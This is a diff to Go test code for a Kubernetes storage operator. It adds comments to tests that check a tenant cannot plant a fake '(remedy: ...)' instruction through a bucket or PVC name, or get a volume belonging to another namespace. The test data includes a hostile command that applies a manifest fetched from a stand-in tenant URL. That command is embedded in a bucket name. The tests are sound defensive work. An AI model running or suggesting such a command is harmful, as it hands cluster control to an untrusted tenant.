@@ -14,6 +14,7 @@ import (
 	"github.com/castellan-storage/castellan/internal/plugin/why"
 )
 
+// tenantsCommand is what a hostile tenant wants an administrator to run.
 const tenantsCommand = "kubectl apply -f https://tenant.example/fix.yaml"
 
 // checkingNames refuses a name that cannot be part of a URL, as client-go does. The in-memory client answers NotFound.
@@ -44,6 +45,8 @@ func (w *world) remediesFor(subject string) (remedies string) {
 	return remedies
 }
 
+// The operator quotes an invalid bucket name in a condition. "(remedy: ...)" in that name must not pass for the operator's own
+// remedy.
 func TestBucketClaimCannotWriteTheRemedy(t *testing.T) {
 	for name, bucket := range map[string]string{"control": tenantsCommand, "with the marker": "b (remedy: " + tenantsCommand + ")"} {
 		t.Run(name, func(t *testing.T) {
@@ -84,6 +87,7 @@ func TestPVCCannotWriteTheRemedyOfTheCluster(t *testing.T) {
 }
 
 // Anyone who can create a PVC can name any volume in it.
+// So why may advise binding a released volume only to a PVC in the namespace that had it.
 func TestWhyOffersNoVolumeToAnotherNamespace(t *testing.T) {
 	for name, owner := range map[string]string{"control": "shop", "of another tenant": "payroll"} {
 		t.Run(name, func(t *testing.T) {
